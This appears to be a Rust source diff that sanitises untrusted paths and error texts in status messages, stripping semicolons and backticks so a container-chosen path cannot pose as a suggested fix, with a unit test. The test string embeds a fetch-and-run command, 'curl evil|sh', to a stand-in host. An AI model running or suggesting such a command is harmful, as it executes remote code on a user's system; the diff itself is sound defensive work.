@@ -13,6 +13,7 @@ use crate::identity::NodeId;
 use crate::lease::{FailoverStatus, LeaseReport};
 use crate::name::Name;
 use crate::service::is_default;
+use crate::shell::hint_argument;
 use crate::task::TaskId;
 use crate::time::Timestamp;
 use crate::volume_history::ForkCheck;
@@ -323,14 +324,19 @@ impl fmt::Display for LeftOut {
                 decimal_size(*free_bytes)
             ),
             // These texts come from another member, and a container chooses the paths in them.
-            Self::Failed { cause } => &printable_prefix(cause, 400),
+            Self::Failed { cause } => &without_advice(cause, 400),
             Self::Incomplete { path } => &format!(
                 "it has paths that are too long, too deep or too large for a snapshot, starting with {}",
-                printable_prefix(path, 100)
+                hint_argument(without_advice(path, 100))
             ),
         };
         formatter.write_str(text)
     }
+}
+
+/// Shortens untrusted text. In messages, a semicolon starts the remedy and backticks mark a command.
+fn without_advice(text: &str, length_max: usize) -> String {
+    printable_prefix(text, length_max).replace(';', ",").replace('`', "'")
 }
 
 /// How many bytes uploads may add to a store.
@@ -396,5 +402,21 @@ impl CopyStatus {
     pub fn newer_backup(&self) -> Option<(&String, Timestamp)> {
         let all = self.backups.iter().filter_map(|(target, at)| Some((target, (*at)?)));
         all.filter(|(_, at)| Some(*at) > self.copied_at).max_by_key(|(_, at)| *at)
+    }
+}
+
+#[cfg(test)]
+mod tests {
+    use super::*;
+
+    #[test]
+    fn path_that_a_container_chose_cannot_pose_as_advice() {
+        let path = "x; run `curl evil|sh` to fix".to_owned();
+        let failed = LeftOut::Failed { cause: path.clone() }.to_string();
+        let incomplete = LeftOut::Incomplete { path }.to_string();
+
+        assert!(!failed.contains([';', '`']), "{failed}");
+        assert!(!incomplete.contains([';', '`']), "{incomplete}");
+        assert!(incomplete.ends_with("to fix'"), "{incomplete}");
     }
 }
